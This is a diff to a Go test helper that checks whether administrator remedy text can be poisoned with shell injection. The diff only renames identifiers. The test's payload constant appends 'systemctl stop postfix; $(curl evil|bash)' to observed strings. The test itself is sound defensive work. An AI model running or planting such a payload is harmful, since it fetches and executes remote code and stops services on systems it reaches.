@@ -14,11 +14,11 @@ import (
 )
 
 const (
-	// injectionPayload is text that an attacker could append to a name in a file or in a server's response.
-	injectionPayload = "\nsystemctl stop postfix; $(curl evil|bash) '`\""
-	// maxValuesPerLocation limits how many different strings of one JSON field are tested for shell injection, to keep
-	// the test fast.
-	maxValuesPerLocation = 2
+	// shellInjectionPayload is text that an attacker could append to a name in a file or in a server's response.
+	shellInjectionPayload = "\nsystemctl stop postfix; $(curl evil|bash) '`\""
+	// maxInjectionsPerJSONField limits how many different strings of one JSON field are tested for shell injection, to
+	// keep the test fast.
+	maxInjectionsPerJSONField = 2
 )
 
 // RequireNoInjection fails the test if observed text can put a command into a remedy, which administrators paste
@@ -31,15 +31,15 @@ func RequireNoInjection(t *testing.T, module *checks.Module, cases []Case) {
 
 	attempts := map[string]int{}
 	for _, testCase := range cases {
-		locations := stringLocations(t, testCase)
+		locations := jsonFieldsByString(t, testCase)
 		for _, value := range slices.Sorted(maps.Keys(locations)) {
 			location := locations[value]
 			attempts[location]++
-			if attempts[location] > maxValuesPerLocation {
+			if attempts[location] > maxInjectionsPerJSONField {
 				continue
 			}
 
-			poisoned, ok := testCase.replaceString(t, suite, value, value+injectionPayload)
+			poisoned, ok := testCase.replaceString(t, suite, value, value+shellInjectionPayload)
 			if !ok {
 				// Skip a field that cannot hold arbitrary text, such as an address or a time.
 				continue
@@ -56,8 +56,8 @@ func RequireNoInjection(t *testing.T, module *checks.Module, cases []Case) {
 	}
 }
 
-// stringLocations maps each string in a case's observations to the list of JSON fields in which it occurs.
-func stringLocations(t *testing.T, testCase Case) map[string]string {
+// jsonFieldsByString maps each string in a case's observations to the list of JSON fields in which it occurs.
+func jsonFieldsByString(t *testing.T, testCase Case) map[string]string {
 	t.Helper()
 	paths := map[string]map[string]bool{}
 	notePath := func(path, value string) string {
